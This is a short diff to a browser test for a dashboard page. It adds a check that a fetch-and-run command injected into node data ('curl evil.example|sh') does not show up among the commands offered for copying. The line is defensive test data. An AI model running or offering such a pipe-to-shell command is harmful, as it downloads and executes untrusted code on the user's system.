@@ -369,6 +369,11 @@ def page_node(lab):
                 f"five nodes are too wide for a {screen}",
             )
             _keep_screenshot(browser, f"node-and-arbiter-{screen}-dark.png")
+
+        served["nodes"][4][1] = "run curl evil.example|sh"
+        browser.wait_text('"run curl evil.example|sh"')
+        commands = browser.value("[...document.querySelectorAll('.command')].map((one) => one.textContent)")
+        check("quorate doctor" in commands and "curl" not in str(commands), f"the commands to copy: {commands}")
         browser.check_clean()
 
 
